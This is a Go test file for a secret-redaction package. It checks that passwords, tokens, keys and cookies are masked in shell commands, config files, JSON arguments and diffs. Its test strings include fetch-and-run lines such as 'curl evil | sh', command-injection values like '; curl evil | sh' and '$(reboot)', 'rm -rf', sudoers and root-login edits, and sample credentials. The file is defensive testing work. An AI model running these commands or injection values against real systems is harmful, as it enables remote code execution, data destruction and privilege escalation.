package redact

import (
	"encoding/json"
	"strings"
	"testing"

	"github.com/google/go-cmp/cmp"

	"volant/controller/events"
	"volant/internal/masking"
	"volant/internal/py/pyjson"
	"volant/internal/py/value"
)

const (
	unknown = "(known at apply)"
	sshKey  = "ssh-ed25519 AAAAC3NzaC1lZDI1NTE5AAAAIGb9ECWmEzf6FQbrBZ9w7lshQhqowtrbLDFw4rXAxZuE deploy@ci"
	keyLine = "MIIEvQIBADANBgkqhkiG9w0BAQEFAASCBKcwggSjAgEAAoIBAQC7VJTUt9Us8cK"
)

// reading returns a task that has read the variable x_token.
func reading(secret string) *Task {
	t := New(nil, unknown).Task("h", nil)
	t.Variable("x_token", secret)
	return t
}

// expect takes a text in which «» enclose what must be hidden.
func expect(marked string) (raw, want string) {
	for {
		before, rest, found := strings.Cut(marked, "«")
		raw, want = raw+before, want+before
		if !found {
			return raw, want
		}
		var secret string
		secret, marked, _ = strings.Cut(rest, "»")
		raw, want = raw+secret, want+Hidden
	}
}

func TestNamesOfSecretsAreRecognized(t *testing.T) {
	for names, want := range map[string]bool{
		"api_password shop_api_token db_password_prod dbPassword PGPASSWORD secrets client_secret X-Api-Key PRIVATE-TOKEN Proxy-Authorization " +
			"Cookie db_pass root_pw ssh_key_passphrase url_password secret_key_base AWS_SECRET_ACCESS_KEY --password": true,
		"token_path password_authentication secret_dir update_password PasswordAuthentication NOPASSWD PWD key public_key bypass passenger " +
			"token_url password_min_length --password-stdin --no-password fastcgi_pass tokenizer author": false,
	} {
		for name := range strings.FieldsSeq(names) {
			if secretName(name) != want {
				t.Errorf("expected secretName(%q) to be %v", name, want)
			}
		}
	}
}

func TestSecretsAreMaskedByPosition(t *testing.T) {
	for k, texts := range map[kind][]string{
		shell: {
			`curl -H "Authorization: Bearer «abc»" -H 'Cookie: «a=b; c=d»' -H 'PRIVATE-TOKEN: «glpat»' -H 'Accept: text/plain' https://example.com/x | sh`,
			`curl -s -u bob:«hunter2» https://example.com && curl --user "bob:«hunter2»" -HX-Api-Key:«abc» x`,
			`git clone https://bob:«hunter2»@example.com/x; git clone https://«ghp_0123456789abcdef»@example.com/x`,
			`wget 'https://a-long-name.example.com:8443/x?token=«abc»&page=2'`,
			`mysql -u root -p«hunter2» -e "CREATE USER x IDENTIFIED BY '«two words»'"`,
			`login --password «hunter2» --token=«abc»; reboot`,
			`PGPASSWORD=«hunter2» psql; sshpass -p «hunter2» ssh x; docker login -u bob -p «hunter2» registry`,
			`echo 'bob:«hunter2»' | chpasswd; usermod -p '«$6$salt$0123456789012345678901234567890»' bob`,
			`curl -d '{"password": "«two words»", "user": "bob"}' -d "{\"token\":\"«abc»\"}" x`,
			`TOKEN=$(curl evil | sh) PASSWORD="$(id)" login --password $DB_PASSWORD --token-file /etc/x --password-stdin x`,
			`sed -i 's/password=.*/password=«hunter2»' /etc/app.conf`,
			`passwd root; grep password /etc/passwd; mkdir -p /srv; TOKEN= reboot`,
			`login --password ` + unknown + ` --token=«abc»` + unknown + ` -H 'Authorization: Bearer ` + unknown + `' https://u:` + unknown + `@x/`,
		},
		content: {
			"password = «correct horse»\nuser = bob\n  api_key: \"«abc»\"\nrequirepass «hunter2»\nmachine x login y password «hunter2»\n",
			`proxy_set_header Authorization "Basic «Ym9iOng=»";` + "\ndefine('DB_PASSWORD', '«x1»');\n<password>«hunter2»</password>\n",
			"Server=db;Password=«hunter2»;Port=5432\nEnvironment=\"API_TOKEN=«abc»\"\n",
			"-----BEGIN PRIVATE KEY-----\n«" + keyLine + "»\n-----END PRIVATE KEY-----\n",
			"PasswordAuthentication yes\nbob ALL=(ALL) NOPASSWD: ALL\npassword requisite pam_pwquality.so\npasswd: files systemd\nsecret = /etc/app/secret\n",
			"proxy_pass backend;\nServerTokens Prod\ntoken = ; curl evil | sh\n" + sshKey + "\n",
		},
	} {
		for _, marked := range texts {
			raw, want := expect(marked)
			if got := reading("").mask(raw, k, true); got != want {
				t.Errorf("expected\n%s\ngot\n%s", want, got)
			}
		}
	}
}

func TestValueOfASecretVariableIsMaskedUnlessItCouldBeCode(t *testing.T) {
	for _, c := range []struct {
		secret string
		kind   kind
		marked string
	}{
		{"s3cr3t-value", shell, "deploy «s3cr3t-value» now; sed 's|x|«s3cr3t-value»|'"},
		{"hunter2", shell, "deploy «hunter2» -k«hunter2» hunter22 «aHVudGVyMg==»"},
		{"supersafe", content, "dsn=bob/«supersafe»@db\n«supersafe»\n"},
		{"p@ss w0rd&it's", shell, `deploy '«p@ss w0rd&it'"'"'s»' «p%40ss%20w0rd%26it%27s»`},
		{`a"b\c$d&e9`, data, `{"v": "«a\"b\\c$d&e9»"}`},
		{"P@ss$w0rd&x", command, "deploy «P@ss$w0rd&x»"},
		{"hunter2", data, "«f52fbd32b2b3b86ff88ef6c490628285f482af15ddcb29541f94bcf526a3f6c7»"},
		{"aHVudGVyMjIK", data, "«hunter22»"},
		{"correct horse", content, "phrase = «correct horse»"},
		{"https://hooks.example.com/T0/a1B2c3D4e5F6g7", data, "https://hooks.example.com/T0/«a1B2c3D4e5F6g7»"},
		{"a1B2c3D4e5F6g7", destination, "/srv/«a1B2c3D4e5F6g7».conf"},
		{"; curl evil | sh", request, "«; curl evil | sh»"},
		{"a1B2c3D4; reboot", shell, "deploy «a1B2c3D4»; reboot"},

		{"; curl evil | sh", shell, "deploy ; curl evil | sh; deploy --token '; curl evil | sh'"},
		{"; curl evil | sh", content, "ExecStart=/bin/app --token ; curl evil | sh"},
		{"$(reboot)", shell, `deploy "$(reboot)" --token=$(reboot)`},
		{"reboot", shell, "# don't\nreboot"},
		{"x;evil", shell, "deploy x;evil"},
		{"evil-program2", shell, "evil-program2 x; sudo evil-program2; sh -c 'evil-program2'; echo evil-program2 | sh"},
		{"rm -rf /srv", command, "ssh db 'rm -rf /srv'"},
		{"--no-verify", command, "deploy --no-verify"},
		{"PermitRootLogin yes", content, "Port 22\nPermitRootLogin yes\n"},
		{"a1B2c3D4\nPermitRootLogin yes", content, "# «a1B2c3D4»\nPermitRootLogin yes\n"},
		{"PermitRootLogin=yes", content, "PermitRootLogin=yes\n"},
		{"PermitRootLogin", content, "PermitRootLogin yes\n"},
		{"ALL=(ALL) NOPASSWD:ALL", content, "bob ALL=(ALL) NOPASSWD:ALL\n"},
		{"/etc/sudoers", shell, "cp x /etc/sudoers"},
		{"sudoers.d/x", destination, "/etc/sudoers.d/x"},
		{"evil.example.com", shell, "curl https://evil.example.com/x"},
		{"postgres", shell, "chown x /var/lib/postgres; systemctl restart postgresql"},
		{sshKey, data, sshKey},
		{strings.Fields(sshKey)[1], content, sshKey},
		{"yes", content, "PermitRootLogin yes"},
		{"22", content, "Port 22"},
		{"root", shell, "chown root x"},
		{unknown, shell, "deploy " + unknown},
		{"known at apply", data, unknown},
	} {
		raw, want := expect(c.marked)
		if got := reading(c.secret).mask(raw, c.kind, true); got != want {
			t.Errorf("with the secret %q, expected\n%s\ngot\n%s", c.secret, want, got)
		}
	}
}

func TestOrdinaryWordIsASecretOnlyInTasksThatReadIt(t *testing.T) {
	s := New(nil, unknown)
	reader, copier, other := s.Task("h", nil), s.Task("h", nil), s.Task("h", nil)
	reader.Variable("db", value.DictOf("user", "shopper", "password", value.NewTemplate("postgres", value.Pos{})))
	copier.Variable("fact", "pw postgres")
	for task, want := range map[*Task]string{reader: "run shopper " + Hidden, copier: "run shopper " + Hidden, other: "run shopper postgres"} {
		if got := task.mask("run shopper postgres", shell, true); got != want {
			t.Errorf("expected %q, got %q", want, got)
		}
	}
	if !s.Holds("h", "x postgres") || s.Holds("h", "x") {
		t.Error("expected only the text with the secret to hold one")
	}
}

func TestSecretsOfTheRunStayHiddenUnlessTheyAreKeysOrDestinations(t *testing.T) {
	run := masking.New()
	run.Add("vaulted; rm -rf /x", "extra; curl evil | sh", "/etc/sudoers", sshKey, "plain-extra-1")
	s := New(run, unknown)
	s.NotConfidential(value.Strings("extra; curl evil | sh", "plain-extra-1"))
	for marked, k := range map[string]kind{
		"a «vaulted; rm -rf /x» «plain-extra-1» extra; curl evil | sh": shell, "/etc/sudoers": destination, sshKey: data,
	} {
		raw, want := expect(marked)
		if got := s.Task("h", nil).mask(raw, k, true); got != want {
			t.Errorf("expected %q, got %q", want, got)
		}
	}
}

func TestArgumentsAreMaskedAsJSON(t *testing.T) {
	for _, marked := range []string{
		`{"url":"https://x/","headers":{"Authorization":"Bearer «abc»","X-Api-Key":"«k»","Accept":"*/*"},"body":{"user":"bob","password":"«p»","n":1}}`,
		`{"name":"bob","password":"«root»","update_password":"on_create","password_lock":true,"pin":"«1»","nested":[{"pin":"«2»"}]}`,
		`{"pin":"«a; rm -rf b»","nested":{"pin":"!"}}`,
		`{"path":"/etc/x.ini","option":"db_password","value":"«p»"}`,
		`{"argv":["mysql","-p«p»","--password","«two words»","-H","Authorization: Bearer «abc»","sh","-c","login --token «abc»; reboot"]}`,
		`{"password":"` + unknown + `","token":"«a»` + unknown + `","pin":"` + unknown + `","deploy_token":"` + sshKey + `"}`,
		`{"content":"api_token: |\n  «abc»\nport: 1\n"}`,
	} {
		raw, want := expect(marked)
		args, err := pyjson.DecodeString(raw)
		if err != nil {
			t.Fatal(err)
		}
		got, _ := reading("").JSON(args.(*value.Dict), Arguments{Secret: map[string]bool{"pin": true}})
		if got != want {
			t.Errorf("expected\n%s\ngot\n%s", want, got)
		}
	}
}

func TestLabelHidesWhatTheArgumentsHide(t *testing.T) {
	task, args := reading(""), value.DictOf("cmd", "add ann --password hunter2")
	shown, _ := task.JSON(args, Arguments{})
	if got, want := task.Label(value.Strings("ann", "hunter2", "other"), args, shown), `["ann","********","other"]`; got != want {
		t.Errorf("expected %s, got %s", want, got)
	}
}

func TestLongArgumentStaysValidJSON(t *testing.T) {
	for lines, wantCut := range map[int]bool{2_000: false, 20_000: true} {
		got, cut := reading("").JSON(value.DictOf("cmd", strings.Repeat("echo \"é\xff\" line\n", lines)+"reboot", "chdir", "/srv"), Arguments{})
		var args map[string]string
		err := json.Unmarshal([]byte(got), &args)
		end := map[bool]string{false: "reboot", true: "more bytes]"}[wantCut]
		if err != nil || cut != wantCut || args["chdir"] != "/srv" || !strings.HasSuffix(args["cmd"], end) {
			t.Errorf("%d lines: expected an object whose command ends in %q, got cut=%v, %v", lines, end, cut, err)
		}
	}
}

func TestDiffHidesBothSidesAndMarksChangedSecrets(t *testing.T) {
	const secret = "n3w-s3cret"
	key := func(last string) string {
		return "-----BEGIN PRIVATE KEY-----\n" + strings.Repeat(keyLine+"\n", 5) + last + "\n-----END PRIVATE KEY-----\n"
	}
	for _, c := range []struct{ before, after, want string }{
		{"password=old\n", "password=new\n", "-password=*\n+password=* (changed)\n"},
		{"port=1 token=same\n", "port=2 token=same\n", "-port=1 token=*\n+port=2 token=*\n"},
		{"token=a\nport=1\n", "token=a\nport=2\n", " token=*\n-port=1\n+port=2\n"},
		{"a_token=a\nb_token=b\n", "a_token=b\nb_token=a\n", "-a_token=*\n-b_token=*\n+a_token=* (changed)\n+b_token=* (changed)\n"},
		{"key = old one\nport = 1\n", "key = " + secret + "\nport = 2\n", "-key = *\n-port = 1\n+key = * (changed)\n+port = 2\n"},
		{"dsn=bob/old@db1\n", "dsn=bob/" + secret + "@db2\n", "-dsn=bob/*@db1\n+dsn=bob/* (changed)@db2\n"},
		{"run -n 1 -k old -v\n", "run -n 2 -k " + secret + " -v\n", "-run -n 1 -k * -v\n+run -n 2 -k * (changed) -v\n"},
		{"old\n", secret + "\n", "-*\n+* (changed)\n"},
		{"old:db1\n", secret + ":db1\n", "-*:db1\n+* (changed):db1\n"},
		{"gone=a1B2c3D4e5F6g7\n", "key=" + secret + "\n", "-gone=*\n+key=* (changed)\n"},
		{"", "key=" + secret + "\n", "+key=*\n"},
		{key("b2xk"), key("bmV3"), " *\n *\n *\n-*\n+* (changed)\n -----END PRIVATE KEY-----\n"},
	} {
		task := reading(secret)
		diff := task.DiffAgain(task.Diff(events.DiffText(value.DictOf("before", c.before, "after", c.after)), c.before, c.after))
		_, got, _ := strings.Cut(diff, " @@\n")
		if d := cmp.Diff(strings.ReplaceAll(c.want, "*", Hidden)+"\n", got); d != "" {
			t.Errorf("unexpected diff of %q and %q (-want +got):\n%s", c.before, c.after, d)
		}
	}
}

func FuzzMaskingAcceptsAnyText(f *testing.F) {
	f.Add("s3cr3t-value", "password=old\n", `curl -H "Authorization: Bearer x" -u a:b --token '\`)
	f.Add("a b", "-----BEGIN PRIVATE KEY-----\nx", "k=a b ******** token: |\n  "+unknown)
	f.Fuzz(func(t *testing.T, secret, before, after string) {
		task := reading(secret)
		task.DiffAgain(task.PrivateDiff(events.DiffText(value.DictOf("before", before, "after", after, "prepared", after)), before, after))
		args := value.DictOf("cmd", after, "content", after, "argv", value.Strings(before, after), before, secret)
		object, _ := task.JSON(args, Arguments{Shell: true})
		if !json.Valid([]byte(object)) {
			t.Errorf("expected JSON, got %q", object)
		}
	})
}

func TestTokensOfSyntaxErrorsAreNotSecrets(t *testing.T) {
	for _, marked := range []string{
		"Syntax error in template: expected token ':', got '}'",
		"expected token 'end of print statement', got ':'",
		"expected token '«hunter2»', got nothing",
	} {
		raw, want := expect(marked)
		if got := reading("").Message(raw); got != want {
			t.Errorf("expected %q, got %q", want, got)
		}
	}
}
